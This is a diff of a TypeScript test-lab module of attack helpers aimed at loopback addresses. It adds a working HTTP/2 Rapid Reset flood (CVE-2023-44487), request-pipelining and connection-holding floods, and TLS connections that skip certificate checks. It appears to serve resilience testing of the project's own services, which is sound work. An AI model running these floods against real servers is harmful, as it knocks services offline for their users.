@@ -1,14 +1,13 @@
-/** The building blocks of attacks. Everything goes to 127.0.0.1, and ends with `stopTraffic`. */
+/** The building blocks of attacks. Traffic goes to 127.0.0.1 unless a function takes an address, and ends with `stopTraffic`. */
 import { setMaxListeners } from "node:events";
-import { type OutgoingHttpHeaders, type RequestOptions, request } from "node:http";
-import { connect, type Socket } from "node:net";
-import { text } from "node:stream/consumers";
-import { setTimeout as sleep } from "node:timers/promises";
-import { connect as connectTls } from "node:tls";
-import { data, headers, httpHeaders, message } from "#test/wire/grpc/support/frames.ts";
+import type { RequestOptions } from "node:http";
+import { connect, type Socket, type TcpNetConnectOpts } from "node:net";
+import { type ConnectionOptions, connect as connectTls } from "node:tls";
+import { type HttpResponse, sendRequest } from "#test/support/lab/rig/http.ts";
+import { pause } from "#test/support/lab/rig/time.ts";
+import { HELLO, headers, httpHeaders, rstStream } from "#test/wire/grpc/support/frames.ts";
 
 export const HOST = "127.0.0.1";
-export const FORM: OutgoingHttpHeaders = { "Content-Type": "application/x-www-form-urlencoded" };
 /** A `newcomer-service` trusts this address as a proxy, because loopback has only one IPv6 address. */
 export const PROXY_ADDRESS = "127.255.255.1";
 const RECONNECT_MS = 20;
@@ -49,17 +48,9 @@ export function runEvery(intervalMs: number, work: () => void): void {
   onStop(() => clearInterval(timer));
 }
 
-export function send(
-  options: RequestOptions,
-  body: string | Buffer = "",
-): Promise<{ status: number; body: string }> {
-  return new Promise((resolve, reject) => {
-    const localAddress = `127.${network}.0.1`;
-    const sent = request({ host: HOST, localAddress, maxHeaderSize: 1_000_000, ...options }, (response) => {
-      text(response).then((read) => resolve({ status: response.statusCode ?? 0, body: read }), reject);
-    });
-    sent.on("error", reject).end(body);
-  });
+export function send(options: RequestOptions, body?: string | Buffer): Promise<HttpResponse> {
+  const defaults = { localAddress: `127.${network}.0.1`, maxHeaderSize: 1_000_000 };
+  return sendRequest(`http://${HOST}`, { ...defaults, ...options }, body);
 }
 
 /**
@@ -72,12 +63,17 @@ export async function sendOk(options: RequestOptions, body?: string): Promise<st
   return response.body;
 }
 
+/** Calls a node's JSON gateway. */
+export function postV3(port: number, path: string, body: object): Promise<string> {
+  return sendOk({ port, method: "POST", path: `/v3/${path}` }, JSON.stringify(body));
+}
+
 /** Sends the same request back to back, whatever the response is. */
 export async function repeat(options: RequestOptions, body?: Buffer): Promise<void> {
   const signal = createStopSignal();
   while (!signal.aborted)
     await send({ localAddress: getAttackerAddress(), signal, ...options }, body).catch(() =>
-      sleep(RECONNECT_MS),
+      pause(RECONNECT_MS),
     );
 }
 
@@ -96,38 +92,67 @@ export function holdConnections(
 ): void {
   const signal = createStopSignal();
   const port = typeof to === "number" ? to : to.tlsPort;
+  const tls = typeof to === "number" ? undefined : { ALPNProtocols: [to.protocol] };
   const open = (index: number): void => {
     if (signal.aborted) return;
-    const socket = connect({ host: HOST, port, localAddress: getLocalAddress(index), signal }, () =>
-      typeof to === "number"
-        ? use(socket, index)
-        : upgradeToTls(socket, to.protocol, (secure) => use(secure, index)),
-    );
-    socket.on("error", () => undefined).on("close", () => setTimeout(open, RECONNECT_MS, index));
+    const address = { host: HOST, port, localAddress: getLocalAddress(index), signal };
+    const connection = openConnection(address, tls, (socket) => use(socket, index));
+    connection.on("close", () => setTimeout(open, RECONNECT_MS, index));
   };
   for (let index = 0; index < count; index++) open(index);
 }
 
-/** Calls `use` after a TLS handshake on the socket. */
-function upgradeToTls(socket: Socket, protocol: string, use: (secure: Socket) => void): void {
-  const secure = connectTls({ socket, ALPNProtocols: [protocol], rejectUnauthorized: false }, () =>
-    use(secure),
-  );
-  secure.on("error", () => socket.destroy());
+/** Calls `use` when the connection is open and has finished its TLS handshake, if any. Returns the TCP socket. */
+export function openConnection(
+  address: TcpNetConnectOpts,
+  tls: ConnectionOptions | undefined,
+  use: (socket: Socket) => void,
+  onError?: (error: NodeJS.ErrnoException) => void,
+): Socket {
+  const fail = (error: Error): void => {
+    onError?.(error);
+    socket.destroy();
+  };
+  const socket = connect(address, () => {
+    if (tls === undefined) return use(socket);
+    const secure = connectTls({ ...tls, socket, rejectUnauthorized: false }, () => use(secure));
+    secure.on("error", fail);
+  });
+  return socket.on("error", fail);
 }
 
-/** Writes a batch every `intervalMs` while the socket takes it. */
-export function writeRepeatedly(socket: Socket, intervalMs: number, batch: () => Uint8Array): void {
-  const timer = setInterval(() => {
-    if (!socket.writableNeedDrain) socket.write(batch());
-  }, intervalMs);
-  socket.resume().on("close", () => clearInterval(timer));
+/** Like `holdConnections`, but sends the same bytes on each connection, and discards what comes back. */
+export function sendAndHold(
+  to: Port,
+  count: number,
+  bytes: Buffer | string,
+  getLocalAddress?: (index: number) => string,
+): void {
+  holdConnections(to, count, (socket) => socket.resume().write(bytes), getLocalAddress);
 }
 
-/** The frames of `count` gRPC calls with the same message, on streams `firstId`, `firstId + 2` and so on. */
-export function encodeGrpcCalls(count: number, method: string, payload: Uint8Array, firstId = 1): Buffer {
-  const list = httpHeaders("POST", `/etcdserverpb.${method}`, "content-type", "application/grpc");
-  const isUnary = method !== "Watch/Watch";
-  const ids = Array.from({ length: count }, (_, at) => at * 2 + firstId);
-  return Buffer.concat(ids.flatMap((id) => [headers(id, list), data(id, message(payload), isUnary)]));
+/** Sends a request 1,500 times at once. Each connection is replaced when it has its responses. */
+export function pipeline(to: Port, route: string, headerLines = ""): void {
+  const head = `${route} HTTP/1.1\r\nHost: x\r\n${headerLines}`;
+  sendAndHold(to, 50, `${`${head}\r\n`.repeat(29)}${head}Connection: close\r\n\r\n`);
+}
+
+/** Opens and resets 20,000 streams a second on each connection (CVE-2023-44487), while the socket takes them. */
+export function resetRapidly(to: Port, connections: number): void {
+  const request = headers(1, httpHeaders("GET", "/health"), true);
+  const pair = Buffer.concat([request, rstStream(1)]);
+  holdConnections(to, connections, (socket) => {
+    let id = 1;
+    const timer = setInterval(() => {
+      if (socket.writableNeedDrain) return;
+      const batch = Buffer.alloc(200 * pair.length, pair);
+      for (let at = 0; at < batch.length; at += pair.length, id += 2) {
+        batch.writeUInt32BE(id, at + 5);
+        batch.writeUInt32BE(id, at + request.length + 5);
+      }
+      socket.write(batch);
+    }, 10);
+    socket.resume().on("close", () => clearInterval(timer));
+    socket.write(HELLO);
+  });
 }
